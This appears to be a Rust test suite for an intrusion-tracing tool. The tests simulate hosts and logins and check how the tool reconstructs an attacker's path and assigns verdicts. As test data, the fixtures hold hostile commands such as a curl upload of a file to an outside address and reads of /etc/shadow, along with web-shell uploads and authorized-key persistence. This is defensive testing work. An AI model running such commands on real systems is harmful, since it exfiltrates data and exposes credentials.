//! Whole traces: their steps, credentials and ends.

use super::*;

#[test]
fn trace_tells_the_audited_commands_that_no_other_step_explains() {
    let mut site = Site::new();
    let session = site.login("web", (-9, 9), "ann", STRANGER, "ann");
    site.rows.last_mut().unwrap().1.pid = Some(1);
    for (parent, pid, user, text) in [
        (1, 2, "root", "run-parts /etc/update-motd.d"),
        (3, 4, "ann", "bash -c sh"),
        (3, 4, "ann", "sh"),
        (4, 5, "ann", "make all"),
        (5, 6, "ann", "cc a.c"),
        (5, 7, "ann", "/tmp/a"),
    ] {
        let row = site.add("web", -5, EventKind::Command, user, text);
        (row.parent, row.pid, row.session) = (Some(parent), Some(pid), Some(session.clone()));
        row.path = text.starts_with('/').then(|| text.to_owned());
    }
    let steps = steps(&site.trace("web", STRANGER));
    let mut ran = Vec::from_iter(steps.iter().filter_map(|step| step.strip_prefix("web: ran ")));
    ran.sort_unstable();
    assert_eq!(ran, ["`/tmp/a`", "`bash -c sh`", "`make all`", "`sh`"]);
}

#[test]
fn trace_tells_an_intruder_from_the_admin_whose_account_it_uses() {
    let traced = Site::with_stolen_key().trace("db", "198.51.100.7");
    assert_eq!(
        outcome(&traced),
        (Verdict::Intrusion, Some(STRANGER), "web db".into())
    );
    let expected = [
        "web: logged in from 203.0.113.66 with the key SHA256:ann",
        "web: ran `/usr/bin/cat /etc/shadow` as root",
        "web: ran `/usr/bin/ssh backup@db` as root",
        "db: logged in from web (10.0.0.11) with the key SHA256:backup",
        "db: ran `/usr/bin/curl -T a 198.51.100.7` as root",
        "db: alert: Large upload (198.51.100.7)",
    ];
    assert_eq!(steps(&traced), expected);
    assert!(
        traced
            .steps
            .iter()
            .all(|step| step.certainty == Certainty::Recorded)
    );
    let key = traced
        .credentials
        .iter()
        .find(|one| one.place == "/root/.ssh/id_ed25519")
        .unwrap();
    assert_eq!(
        (key.opens.join(" "), key.logins_since),
        ("backup@db".into(), Some(1))
    );
}

#[test]
fn trace_corrects_a_clock_that_is_off() {
    let mut site = Site::with_stolen_key();
    let timed = |traced: Traced| {
        Vec::from_iter(
            traced
                .steps
                .into_iter()
                .map(|step| (step.time, step.text, step.certainty)),
        )
    };
    let expected = timed(site.trace("db", "198.51.100.7"));
    site.clocks.insert("web", -3 * HOUR);
    assert_eq!(timed(site.trace("db", "198.51.100.7")), expected);
}

#[test]
fn trace_finds_a_second_visit_from_another_address() {
    let mut site = Site::with_stolen_key();
    let second = site.login("app", (900, 950), "ann", "198.51.100.99", "ann");
    // The key's owner may be travelling.
    let idle = site.trace("db", "198.51.100.7");
    assert_eq!(idle.hosts, ["web", "db"]);
    assert!(candidates(&idle).contains("198.51.100.99"));
    site.sudo("app", 910, "ann", &second, "/usr/bin/cat /etc/shadow");
    site.login("app", (1_000, 1_050), "ann", LAPTOP, "ann");
    let traced = site.trace("db", "198.51.100.7");
    assert_eq!(traced.hosts, ["web", "db", "app"]);
    assert!(steps(&traced).iter().all(|step| !step.contains(LAPTOP)));
}

#[test]
fn trace_says_where_its_trail_ends_and_does_not_call_that_explained() {
    let mut site = Site::with_stolen_key();
    site.offline = Some("web");
    let traced = site.trace("db", "198.51.100.7");
    assert_eq!(outcome(&traced), (Verdict::Unknown, None, "db".into()));
    assert!(
        traced.trail_ends[0]
            .text
            .ends_with("came from web, which has not answered.")
    );
    assert_eq!(Site::new().trace("db", "198.51.100.7").verdict, Verdict::Unknown);
}

#[test]
fn trace_explains_an_admin_only_from_a_usual_address() {
    for (address, verdict) in [(LAPTOP, Verdict::Explained), ("198.51.100.99", Verdict::Unknown)] {
        let mut site = Site::new();
        let session = site.login("db", (-60, 60), "ann", address, "ann");
        site.sudo("db", -1, "ann", &session, "/usr/bin/curl -T a 198.51.100.7");
        let traced = site.trace("db", "198.51.100.7");
        assert_eq!(
            (traced.verdict, traced.hosts.is_empty()),
            (verdict, address == LAPTOP)
        );
    }
}

#[test]
fn trace_follows_a_hop_back_to_the_request_that_made_it() {
    let mut site = Site::new();
    site.request(-300, "198.51.100.20", "PUT /uploads/photo.jpg");
    site.add(
        "web",
        -300,
        EventKind::FileCreated,
        "www-data",
        "/srv/uploads/photo.jpg",
    );
    site.request(-299, STRANGER, "PUT /uploads/a.php");
    site.add(
        "web",
        -299,
        EventKind::FileCreated,
        "www-data",
        "/srv/uploads/a.php",
    );
    site.request(-100, "198.51.100.20", "GET /index.php");
    site.request(-100, STRANGER, "GET /uploads/a.php");
    let session = site.login("db", (-100, 30), "deploy", "10.0.0.11", "deploy");
    site.sudo("db", -1, "deploy", &session, "/usr/bin/curl -T a 198.51.100.7");
    let traced = site.trace("db", "198.51.100.7");
    assert_eq!(
        outcome(&traced),
        (Verdict::Intrusion, Some(STRANGER), "web db".into())
    );
    assert!(traced.entry.unwrap().text.contains("PUT /uploads/a.php"));
}

#[test]
fn history_gives_each_block_to_the_session_that_ended_with_it() {
    for exit in [&["exit"][..], &[]] {
        let mut site = Site::new();
        let own = site.login("db", (-700, -100), "ann", LAPTOP, "ann");
        site.sudo("db", -200, "ann", &own, "/usr/sbin/nginx -t");
        let other = site.login("db", (-600, 60), "ann", STRANGER, "ann");
        site.sudo("db", -500, "ann", &other, "/usr/bin/cat /etc/shadow");
        let blocks = [
            &["uptime", "sudo nginx -t"],
            exit,
            &["sudo cat /etc/shadow", "curl -T a 198.51.100.7"],
            exit,
        ];
        site.history("db", 60, "ann", &blocks.concat());
        assert_eq!(
            steps(&site.trace("db", "198.51.100.7"))[1..3],
            [
                "db: ran `sudo cat /etc/shadow`",
                "db: typed `curl -T a 198.51.100.7`"
            ]
        );
    }
}

#[test]
fn account_that_wakes_up_behind_a_usual_address_is_no_habit() {
    let mut site = Site::new();
    let first = site.login("web", (-900, -800), "tom", LAPTOP, "tom");
    site.sudo("web", -850, "tom", &first, "/usr/bin/cat /etc/shadow");
    let second = site.login("db", (-60, 60), "tom", LAPTOP, "tom");
    site.sudo("db", -1, "tom", &second, "/usr/bin/curl -T a 198.51.100.7");
    let traced = site.trace("db", "198.51.100.7");
    assert_eq!(
        outcome(&traced),
        (Verdict::Intrusion, Some(LAPTOP), "web db".into())
    );
}

#[test]
fn ordinary_work_of_another_kind_explains_no_alert() {
    let mut site = Site::new();
    let session = site.login("db", (-60, 60), "ann", LAPTOP, "ann");
    site.sudo("db", -5, "ann", &session, "/usr/bin/cat /etc/shadow");
    for address in ["198.51.100.7", "10.0.0.99"] {
        assert_eq!(site.trace("db", address).verdict, Verdict::Unknown);
    }
}

#[test]
fn account_of_a_program_that_does_other_work_is_not_explained_by_its_address() {
    let mut site = Site::new();
    for second in (1..=10).map(|day| -day * 86_400 - 600).chain([-500]) {
        let release = site.batch_login("db", (second, second + 2), "deploy", "10.0.0.6");
        site.sudo(
            "db",
            second + 1,
            "deploy",
            &release,
            "/usr/bin/systemctl reload shop",
        );
    }
    let session = site.batch_login("db", (-9, 0), "deploy", "10.0.0.6");
    site.sudo("db", -5, "deploy", &session, "/usr/bin/cat /etc/shadow");
    site.sudo("db", -1, "deploy", &session, "/usr/bin/curl -T a 198.51.100.7");
    let traced = site.trace("db", "198.51.100.7");
    assert_eq!(
        outcome(&traced),
        (Verdict::Intrusion, Some("10.0.0.6"), "db".into())
    );
    assert!(steps(&traced).iter().all(|step| !step.contains("reload")));
}

#[test]
fn owner_of_a_stolen_key_at_another_desk_is_not_the_intruder() {
    let mut site = Site::with_stolen_key();
    let expected = site.trace("db", "198.51.100.7").steps;
    site.login("app", (-2_000, -1_900), "ann", "10.0.0.77", "ann");
    assert_eq!(site.trace("db", "198.51.100.7").steps, expected);
}

#[test]
fn erased_login_is_restored_from_the_host_that_it_came_from() {
    let mut site = Site::new();
    site.login("web", (-600, 60), "ann", STRANGER, "ann");
    site.history("web", 60, "ann", &["ssh app", "exit"]);
    let session = site.login("db", (-300, 10), "ann", "10.0.0.12", "ann");
    site.sudo("db", -1, "ann", &session, "/usr/bin/curl -T a 198.51.100.7");
    site.add("app", 30, EventKind::LogCleared, "", "the journal begins here");
    let traced = site.trace("db", "198.51.100.7");
    assert_eq!(
        outcome(&traced),
        (Verdict::Intrusion, Some(STRANGER), "web app db".into())
    );
    assert!(traced.trail_ends.iter().any(|end| end.code == "erased_records"));
    let erased = traced
        .steps
        .iter()
        .find(|step| step.kind == Some(EventKind::LogCleared))
        .unwrap();
    assert_eq!(
        (erased.host.as_str(), erased.certainty),
        ("app", Certainty::Inferred)
    );
}

#[test]
fn timer_that_has_added_the_key_of_a_stranger_is_the_entry() {
    let mut site = Site::new();
    for second in [-8 * 86_400, -4 * 86_400, -900] {
        site.add("db", second, EventKind::Service, "", "rates.service");
    }
    let path = "/root/.ssh/authorized_keys";
    site.add("db", -900, EventKind::FileChanged, "root", path);
    let key = site.add("db", -900, EventKind::AuthorizedKey, "root", "");
    (key.fingerprint, key.path) = (Some("SHA256:new".to_owned()), Some(path.to_owned()));
    let session = site.login("db", (-60, 60), "root", STRANGER, "new");
    site.sudo("db", -1, "root", &session, "/usr/bin/curl -T a 198.51.100.7");
    let traced = site.trace("db", "198.51.100.7");
    assert_eq!(traced.verdict, Verdict::Intrusion);
    assert_eq!(traced.entry.unwrap().text, "systemd ran `rates.service`");
}

#[test]
fn stranger_who_goes_from_account_to_account_is_an_intruder() {
    let mut site = Site::new();
    let first = site.login("web", (-600, 60), "agency", STRANGER, "agency");
    site.sudo("web", -400, "agency", &first, "/usr/bin/ssh ops@db");
    let second = site.login("db", (-399, 30), "ops", "10.0.0.11", "ops");
    site.sudo("db", -1, "ops", &second, "/usr/bin/curl -T a 198.51.100.7");
    let traced = site.trace("db", "198.51.100.7");
    assert_eq!(
        outcome(&traced),
        (Verdict::Intrusion, Some(STRANGER), "web db".into())
    );
}

#[test]
fn story_accounts_only_for_alerts_that_its_intruder_could_have_caused() {
    let traced = Site::with_stolen_key().trace("db", "198.51.100.7");
    let ways = (traced.visits.iter()).map(|visit| (visit.from_host.as_deref(), visit.host.as_str()));
    assert_eq!(Vec::from_iter(ways), [(None, "web"), (Some("web"), "db")]);
    let alert = |host: &str, second: i64, address: &str| Lead {
        host: Some(host.to_owned()),
        time_ms: Some(ALERT_MS + second * SECOND),
        addresses: vec![address.to_owned()],
        ..Lead::default()
    };
    assert!(accounts_for(&traced, &[alert("web", -490, LAPTOP)]));
    assert!(accounts_for(&traced, &[alert("web", -86_400, STRANGER)]));
    assert!(!accounts_for(&traced, &[alert("web", -86_400, LAPTOP)]));
    let sweep = [alert("web", -490, LAPTOP), alert("app", -490, LAPTOP)];
    assert!(!accounts_for(&traced, &sweep) && !accounts_for(&traced, &[]));
}

#[test]
fn process_of_a_unit_leads_to_the_stranger_who_wrote_it_but_is_not_explained_by_an_admin() {
    for (address, verdict) in [(STRANGER, Verdict::Intrusion), (LAPTOP, Verdict::Unknown)] {
        let (mut site, unit) = (Site::new(), "/etc/systemd/system/netmon.service");
        let session = site.login("db", (-600, -500), "ann", address, "ann");
        site.sudo("db", -590, "ann", &session, "/usr/bin/cat /etc/shadow");
        site.sudo("db", -580, "ann", &session, &format!("/usr/bin/tee {unit}"));
        site.add("db", -580, EventKind::FileCreated, "root", unit);
        let process = site.add("db", -100, EventKind::Process, "root", "/usr/bin/sleep 9999");
        (process.pid, process.service) = (Some(409), Some("netmon.service".to_owned()));
        let lead = Lead {
            host: Some("db".to_owned()),
            pid: Some(409),
            ..Lead::default()
        };
        assert_eq!(site.trace_from(lead).verdict, verdict);
    }
}

#[test]
fn password_that_su_has_asked_for_is_a_used_credential() {
    let mut site = Site::new();
    let session = site.login("db", (-60, 60), "ann", STRANGER, "ann");
    site.sudo("db", -50, "ann", &session, "su root").kind = EventKind::Su;
    let credentials = site.trace("db", STRANGER).credentials;
    assert!(
        credentials.iter().any(|one| one.place == "the password of root"),
        "{credentials:?}"
    );
}

#[test]
fn trace_leaves_out_an_innocent_step_and_what_it_exposed() {
    let mut site = Site::with_stolen_key();
    let before = site.trace("db", "198.51.100.7");
    site.innocent.push(before.steps[1].id.clone());
    let after = site.trace("db", "198.51.100.7");
    let names_shadow = |traced: &Traced| traced.to_json().to_string().contains("/etc/shadow");
    assert_eq!((names_shadow(&before), names_shadow(&after)), (true, false));
    assert_eq!(after.steps.len(), before.steps.len() - 1);
}

#[test]
fn merge_keeps_the_steps_whose_logs_are_gone() {
    let mut site = Site::with_stolen_key();
    let earlier = site.trace("db", "198.51.100.7");
    site.offline = Some("web");
    let later = site.trace("db", "198.51.100.7");
    assert!(later.steps.len() < earlier.steps.len());
    for later in [later, earlier.clone()] {
        let merged = merge(earlier.clone(), later);
        assert_eq!(
            (outcome(&merged), merged.steps.len()),
            (outcome(&earlier), earlier.steps.len())
        );
    }
}

#[test]
fn a_later_trace_that_ends_as_unknown_still_adds_what_the_same_intruder_did() {
    let whole = Site::with_stolen_key().trace("db", "198.51.100.7");
    let (mut earlier, mut later) = (whole.clone(), whole.clone());
    earlier.steps.retain(|step| step.host != "db");
    earlier.hosts.retain(|host| host != "db");
    earlier.visits.retain(|visit| visit.host != "db");
    (later.verdict, later.entry) = (Verdict::Unknown, None);

    let merged = merge(earlier.clone(), later.clone());
    assert_eq!((outcome(&merged), &merged.entry), (outcome(&whole), &whole.entry));
    let (added, kept): (Vec<_>, Vec<_>) = merged.steps.into_iter().partition(|step| step.host == "db");
    assert!(!added.is_empty() && added.iter().all(|step| step.certainty == Certainty::Inferred));
    let certainties = |steps: &[catalogue::trace::Step]| {
        std::collections::BTreeMap::from_iter(steps.iter().map(|step| (step.id.clone(), step.certainty)))
    };
    assert_eq!(certainties(&kept), certainties(&earlier.steps));

    // A trail that begins with somebody else adds nothing.
    later.steps.retain(|step| step.host == "db");
    assert_eq!(merge(earlier.clone(), later).hosts, earlier.hosts);
}

#[test]
fn a_shell_of_root_is_followed_with_text_logs_alone() {
    let mut site = Site::new();
    site.login("web", (-600, 60), "ann", STRANGER, "ann");
    site.rows.last_mut().unwrap().1.tty = None;
    let shell = site.sudo("web", -500, "ann", "", "/bin/su -");
    (shell.session, shell.tty) = (None, Some("pts/0".to_owned()));
    site.add("web", -400, EventKind::Account, "", "new user: name=svc")
        .target = Some("svc".to_owned());
    let steps = site.trace("web", STRANGER).steps;
    assert!(
        steps.iter().any(|step| step.record.contains("name=svc")),
        "{steps:?}"
    );
}

#[test]
fn a_new_colleague_near_another_alert_is_not_taken_for_the_intruder() {
    let mut site = Site::with_stolen_key();
    let own = site.login("app", (-900, 60), "sam", "10.0.0.1", "sam");
    site.sudo("app", -800, "sam", &own, "/usr/bin/sh");
    let on = |host: &str, addresses| Lead {
        host: Some(host.to_owned()),
        time_ms: Some(ALERT_MS),
        addresses,
        ..Lead::default()
    };
    let traced = site.trace_from_all(&[on("web", vec![STRANGER.to_owned()]), on("app", Vec::new())]);
    assert_eq!(traced.hosts, ["web", "db"]);
}

#[test]
fn sudo_in_a_history_shows_root_as_inferred() {
    let mut site = Site::new();
    site.login("web", (-600, 60), "ann", STRANGER, "ann");
    site.history("web", 60, "ann", &["sudo cat /etc/shadow"]);
    let traced = site.trace("web", STRANGER);
    assert!(catalogue::trace::derived::hosts_with_root(&traced, Certainty::Recorded).is_empty());
    assert_eq!(
        Vec::from_iter(catalogue::trace::derived::hosts_with_root(
            &traced,
            Certainty::Inferred
        )),
        ["web"]
    );
}

#[test]
fn su_shows_root_whatever_the_wording_of_its_step() {
    let mut site = Site::new();
    let session = site.login("db", (-60, 60), "ann", STRANGER, "ann");
    site.sudo("db", -50, "ann", &session, "su root").kind = EventKind::Su;
    let mut traced = site.trace("db", STRANGER);
    traced.steps.iter_mut().for_each(|step| step.record.clear());
    assert_eq!(
        Vec::from_iter(catalogue::trace::derived::hosts_with_root(
            &traced,
            Certainty::Recorded
        )),
        ["db"]
    );
}

#[test]
fn trace_agrees_with_the_shared_examples() {
    let empty = facts::Facts::new(Fleet::new(0, 1), &[]);
    for (address, kind) in examples::ADDRESSES {
        assert_eq!(empty.is_outside(address), kind.is_public(), "{address}");
    }
    for (name, is_script) in examples::UPLOADS {
        let file = catalogue::table::timeline::File {
            path: format!("/srv/{name}"),
            mode: None,
            mtime: None,
        };
        assert_eq!(facts::files::is_program(&file), *is_script, "{name}");
    }
    for (name, is_shell) in examples::PROGRAMS {
        assert_eq!(
            facts::shell::commands(&format!("/bin/{name}"))[0].is_interactive_shell(),
            *is_shell,
            "{name}"
        );
    }
    for (folder, is_temporary) in examples::FOLDERS {
        assert_eq!(
            facts::files::is_hidden_temporary(&format!("{folder}/.a")),
            *is_temporary,
            "{folder}"
        );
    }
    let paths = [
        "/tmp/build/.gitignore",
        "/tmp/build/node_modules/.bin/tsc",
        "/tmp/.git/miner",
        "/tmp/build/.x",
    ];
    assert_eq!(
        paths.map(facts::files::is_hidden_temporary),
        [false, false, true, false]
    );
}

#[test]
fn host_that_has_not_answered_casts_no_doubt_on_the_spelling() {
    let mut site = Site::new();
    site.offline = Some("web");
    let traced = site.trace_from(Lead {
        host: Some("web".to_owned()),
        accounts: vec!["ann".to_owned()],
        ..Lead::default()
    });
    let codes = Vec::from_iter(traced.trail_ends.iter().map(|end| end.code.as_str()));
    assert_eq!((traced.verdict, codes), (Verdict::Unknown, vec!["expired"]));
}

#[test]
fn unread_alert_and_mistyped_account_are_named() {
    let lead = |account: &str, is_partial| Lead {
        host: Some("web".to_owned()),
        accounts: vec![account.to_owned()],
        is_partial,
        ..Lead::default()
    };
    assert_eq!(
        Site::new().trace_from(lead("ann", false)).verdict,
        Verdict::Explained
    );
    for (lead, code) in [(lead("ann", true), "unread"), (lead("an", false), "not_found")] {
        let traced = Site::new().trace_from(lead);
        assert_eq!(
            (traced.verdict, traced.trail_ends[0].code.as_str()),
            (Verdict::Unknown, code)
        );
    }
}

#[test]
fn process_started_as_proc_self_exe_leaves_no_gap() {
    let mut site = Site::new();
    let process = site.process(-5, "root", "cron.service", "/tmp/.x");
    process.text = "/proc/self/exe init".to_owned();
    let lead = Lead {
        host: Some("web".to_owned()),
        time_ms: Some(ALERT_MS),
        pid: process.pid,
        ..Lead::default()
    };
    let story = site.trace_from(lead).to_json().to_string();
    assert!(story.contains("/proc/self/exe init"), "{story}");
    assert!(!story.contains("pseudo_filesystem"), "{story}");
}
